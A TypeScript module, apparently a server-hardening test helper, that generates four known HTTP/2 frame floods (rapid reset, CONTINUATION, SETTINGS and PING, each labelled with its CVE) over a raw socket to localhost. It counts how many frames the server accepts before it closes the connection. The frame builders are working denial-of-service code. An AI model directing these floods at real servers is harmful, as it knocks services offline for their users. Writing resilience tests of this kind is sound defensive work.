/**
 * Floods of HTTP/2 frames from published security advisories. The frames cause work but are not
 * requests. They are sent endlessly on one connection.
 */
import { connect } from "node:net";

const PREFACE = "PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
const TYPE = { headers: 1, rstStream: 3, settings: 4, ping: 6, continuation: 9 } as const;
const END_HEADERS = 4;
const BATCH = 1_000;
/** Header fields from the static table: POST, http, and a complete path. */
const REQUEST = Buffer.concat([
  Buffer.of(0x83, 0x86, 0x04, 22),
  Buffer.from("/etcdserverpb.KV/Range"),
  Buffer.of(0x0f, 0x10, 16),
  Buffer.from("application/grpc"),
]);

/** Returns the frames of a given turn. */
type FrameSource = (turn: number) => Buffer;

export const FRAME_FLOODS: Readonly<Record<string, FrameSource>> = {
  "rapid reset (CVE-2023-44487)": (turn) => {
    const stream = 2 * turn + 1;
    const reset = frame(TYPE.rstStream, { stream, payload: Buffer.of(0, 0, 0, 8) });
    return Buffer.concat([
      frame(TYPE.headers, { stream, flags: END_HEADERS, payload: REQUEST }),
      reset,
    ]);
  },
  "CONTINUATION flood (CVE-2024-27316)": (turn) =>
    turn === 0
      ? frame(TYPE.headers, { stream: 1, payload: REQUEST })
      : frame(TYPE.continuation, { stream: 1, payload: Buffer.alloc(0) }),
  "SETTINGS flood (CVE-2019-9515)": () => frame(TYPE.settings, {}),
  "PING flood (CVE-2019-9512)": () => frame(TYPE.ping, { payload: Buffer.alloc(8) }),
};

/**
 * Returns the number of turns that the server accepted before it closed the connection; `most` if
 * it did not.
 */
export async function floodWithFrames(
  endpoint: string,
  flooding: FrameSource,
  most: number,
): Promise<number> {
  const socket = connect({ port: Number(endpoint.split(":").at(-1)), host: "127.0.0.1" });
  socket.on("error", () => socket.destroy()); // The connection may close while data is sent.
  const closed = new Promise<void>((resolve) => {
    socket.once("close", () => resolve());
  });
  socket.resume();
  socket.write(Buffer.concat([Buffer.from(PREFACE), frame(TYPE.settings, {})]));
  let turn = 0;
  while (turn < most && !socket.destroyed && socket.writable) {
    const frames = Array.from({ length: BATCH }, () => flooding(turn++));
    await Promise.race([new Promise((sent) => socket.write(Buffer.concat(frames), sent)), closed]);
  }
  socket.destroy();
  await closed;
  return turn;
}

function frame(
  type: number,
  {
    stream = 0,
    flags = 0,
    payload = Buffer.alloc(0),
  }: { readonly stream?: number; readonly flags?: number; readonly payload?: Buffer },
): Buffer {
  const head = Buffer.alloc(9);
  head.writeUIntBE(payload.length, 0, 3);
  head.writeUInt8(type, 3);
  head.writeUInt8(flags, 4);
  head.writeUInt32BE(stream, 5);
  return Buffer.concat([head, payload]);
}
